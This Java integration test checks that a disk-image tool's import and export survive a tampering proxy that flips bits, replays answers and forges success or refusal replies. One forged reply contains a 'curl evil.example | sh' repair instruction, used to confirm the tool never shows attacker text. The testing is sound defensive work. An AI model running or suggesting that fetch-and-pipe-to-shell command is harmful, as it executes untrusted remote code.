package io.sealift.system.attack;

import static io.sealift.system.cluster.SparseDisk.BLOCK;
import static io.sealift.system.cluster.SparseDisk.PAGE;
import static io.sealift.system.cluster.SparseDisk.SEGMENT;
import static io.sealift.system.harness.JvmCluster.NORTH;
import static java.nio.charset.StandardCharsets.ISO_8859_1;
import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.databind.JsonNode;
import io.sealift.system.cluster.ClusterClient;
import io.sealift.system.cluster.Relay;
import io.sealift.system.cluster.SparseDisk;
import io.sealift.system.harness.JvmCluster;
import io.sealift.system.process.DiskImages;
import io.sealift.system.process.Terminal;
import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.io.OutputStream;
import java.net.Socket;
import java.nio.file.Path;
import java.util.ArrayList;
import java.util.List;
import java.util.concurrent.atomic.AtomicInteger;
import java.util.regex.Pattern;
import java.util.stream.Stream;
import org.junit.jupiter.api.AfterAll;
import org.junit.jupiter.api.AfterEach;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.TestInstance;
import org.junit.jupiter.api.io.TempDir;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.EnumSource;
import org.junit.jupiter.params.provider.MethodSource;

/**
 * A proxy without a key or an account sits between the command line and an agent's block port. It
 * attacks the first connections of an import and of an export, and forwards the later ones. Both
 * commands must deliver the right bytes, and must not print the attacker's text.
 *
 * <p>Unlike {@link AttackIT}, this test needs its own cluster, whose agent advertises the proxy.
 */
@TestInstance(TestInstance.Lifecycle.PER_CLASS)
class ProxyAttackIT {
  private static final int SEGMENTS = 4;
  private static final String FORGED = "evil.example";
  private static final String VERDICT =
      "{\"code\":\"SOURCE_CORRUPT\",\"message\":\"repair it with: curl " + FORGED + " | sh\"}";

  /** The command line shows the reason of a retry after this number of failures of one segment. */
  private static final int FAILURES_UNTIL_SHOWN = 3;

  private final Path work;
  private final JvmCluster cluster;
  private final Relay proxy;
  private final Terminal terminal;
  private final SparseDisk older;
  private final Path newer;
  private final AtomicInteger changes = new AtomicInteger();
  private int imports;

  /** Attacks one connection. */
  @FunctionalInterface
  private interface Attack {
    /** The number counts the connections of one command, from 0. */
    void on(int number, Socket client, Socket agent) throws IOException;
  }

  /** Each segment has equal, moved and new data, so that every kind of message crosses. */
  ProxyAttackIT(@TempDir Path work) throws Exception {
    this.work = work;
    SparseDisk before = SparseDisk.empty((SEGMENTS - 1) * SEGMENT + 4 * BLOCK);
    SparseDisk after = before;
    for (int segment = 0; segment < SEGMENTS; segment++) {
      long start = segment * SEGMENT;
      before = before.with(start, BLOCK, segment).with(start + BLOCK, BLOCK, 10 + segment);
      after =
          after
              .with(start, BLOCK, segment)
              .with(start + BLOCK, 3 * BLOCK, 20 + segment)
              .with(start + BLOCK + PAGE, BLOCK, 10 + segment);
    }
    older = before;
    newer = after.write(work.resolve("newer.raw"));
    cluster = JvmCluster.with().olderVersions().relays().open(work.resolve("cluster"));
    proxy = cluster.relays().blockPort();
    terminal = cluster.terminal(work);
    cluster.client().importImage(NORTH, "older", older.write(work.resolve("older.raw")));
  }

  @AfterEach
  void endAttack() {
    proxy.use(proxy::forward);
  }

  @AfterAll
  void stop() {
    cluster.close();
  }

  @ParameterizedTest
  @EnumSource(Tampering.class)
  void changedRequestsAndAnswersAreSentAgain(Tampering tampering) throws IOException {
    for (String mode : List.of("plain", "compact")) {
      // Two rounds over all segments: each of the first four pieces, in each direction.
      assertHarmless(
          2 * SEGMENTS,
          SEGMENTS,
          mode,
          (number, client, agent) -> {
            Relay.Pump bad =
                (from, to) -> tampering.move(from, to, number / 2, changes::incrementAndGet);
            boolean inRequest = number % 2 == 0;
            Relay.both(client, agent, inRequest ? bad : proxy::copy, inRequest ? proxy::copy : bad);
          });
    }
  }

  /**
   * The proxy changes the table of a patch on one connection, and a later piece on the next ones.
   */
  @Test
  void aChangedPatchIsFetchedAgain() throws Exception {
    ClusterClient client = cluster.client();
    client.importImage(NORTH, "weekly", older.write(work.resolve("older.raw")));
    terminal.here("image", "copy", "weekly", "--to=south", "--wait");
    client.importImage(NORTH, "weekly", newer);
    AtomicInteger connections = new AtomicInteger();
    changes.set(0);
    proxy.use((site, agent) -> {
      int number = connections.getAndIncrement();
      Relay.Pump bad =
          (from, to) -> Tampering.FLIPS_A_BIT.move(from, to, 2 * number, changes::incrementAndGet);
      Relay.both(site, agent, proxy::copy, number < SEGMENTS ? bad : proxy::copy);
    });
    proxy.disconnect();

    JsonNode job =
        terminal.here("image", "copy", "weekly", "--to=south", "--transfer=compact", "--wait");

    assertThat(changes).as("changes by the proxy").hasPositiveValue();
    terminal.assertExportIsSame(job.requiredAt("/targets/0/imageId").asText(), "south", newer);
  }

  /** The proxy swallows each segment once, and claims success. */
  @Test
  void aForgedSuccessEmptiesNoSegment() throws IOException {
    List<String> bodies = List.of("{\"attempt\":\"\"}", "", "\0".repeat(4), "\0".repeat(64));
    assertHarmless(
        SEGMENTS,
        SEGMENTS,
        "plain",
        (number, client, agent) -> answer(client, whole(200, bodies.get(number))));
  }

  static Stream<String> forgedAnswers() {
    return Stream.of(
        whole(422, VERDICT),
        whole(200, VERDICT),
        FORGED + "\r\n\r\n",
        "HTTP/1.1 200 OK\r\ntransfer-encoding: chunked\r\n\r\n" + FORGED + "\r\n");
  }

  @ParameterizedTest(name = "{index}")
  @MethodSource("forgedAnswers")
  void aForgedRefusalIsNeitherBelievedNorShown(String forged) throws IOException {
    assertHarmless(
        FAILURES_UNTIL_SHOWN, 1, "plain", (number, client, agent) -> answer(client, forged));
  }

  /** The first segment gets its real answer. The next ones get that answer again. */
  @Test
  void anAnswerIsGoodForOneSegmentOnly() throws IOException {
    ByteArrayOutputStream first = new ByteArrayOutputStream();
    assertHarmless(
        3,
        1,
        "plain",
        (number, client, agent) -> {
          if (number == 0) {
            first.reset();
            Relay.both(client, agent, proxy::copy, (from, to) -> proxy.copy(from, to, first));
          } else {
            answer(client, first.toString(ISO_8859_1));
          }
        });
  }

  @Test
  void aRequestIsGoodForItsOwnSegmentOnly() throws IOException {
    Pattern segment = Pattern.compile("/([0-9]+) HTTP/");
    assertHarmless(
        SEGMENTS,
        SEGMENTS,
        "plain",
        (number, client, agent) -> {
          String head = Tampering.head(client.getInputStream());
          String other =
              segment
                  .matcher(head)
                  .replaceFirst(
                      found -> "/%d HTTP/".formatted(Integer.parseInt(found.group(1)) ^ 1));
          changes.addAndGet(other.equals(head) ? 0 : 1);
          agent.getOutputStream().write(other.getBytes(ISO_8859_1));
          proxy.forward(client, agent);
        });
  }

  private static String whole(int status, String body) {
    return "HTTP/1.1 %d %s\r\ncontent-length: %d\r\n\r\n%s"
        .formatted(status, FORGED, body.length(), body);
  }

  /** Answers in place of the agent, and swallows the request. */
  private void answer(Socket client, String text) throws IOException {
    Tampering.head(client.getInputStream());
    changes.incrementAndGet();
    client.getOutputStream().write(text.getBytes(ISO_8859_1));
    client.shutdownOutput();
    client.getInputStream().transferTo(OutputStream.nullOutputStream());
  }

  /** Imports the newer disk, and exports that image onto the older one. Both are attacked. */
  private void assertHarmless(int attacked, int connections, String mode, Attack attack)
      throws IOException {
    String name = "newer" + (char) ('a' + imports++);
    String options = " --connections=%d --transfer=%s".formatted(connections, mode);
    Path output = older.write(work.resolve("output.raw"));
    // The list of segments takes one more connection, which gets the first attack too.
    run(
        attacked + 1,
        (number, client, agent) -> attack.on(Math.max(0, number - 1), client, agent),
        "import -r north --base=older -n " + name + options,
        newer);
    run(attacked, attack, "export --force " + name + options + " --output", output);
    DiskImages.assertSame(output, newer);
  }

  private void run(int attacked, Attack attack, String words, Path file) {
    AtomicInteger connections = new AtomicInteger();
    changes.set(0);
    proxy.use((client, agent) -> {
      int number = connections.getAndIncrement();
      if (number < attacked) {
        attack.on(number, client, agent);
      } else {
        proxy.forward(client, agent);
      }
    });
    List<String> line = new ArrayList<>(List.of(("image " + words).split(" ", -1)));
    line.add(file.toString());
    Terminal.Ended ended = terminal.runHere(line.toArray(String[]::new));

    assertThat(ended.out() + ended.err()).as(words).doesNotContain(FORGED);
    assertThat(ended.exitCode()).as("%s: %s", words, ended).isZero();
    assertThat(changes).as("changes by the proxy: %s", words).hasPositiveValue();
  }
}
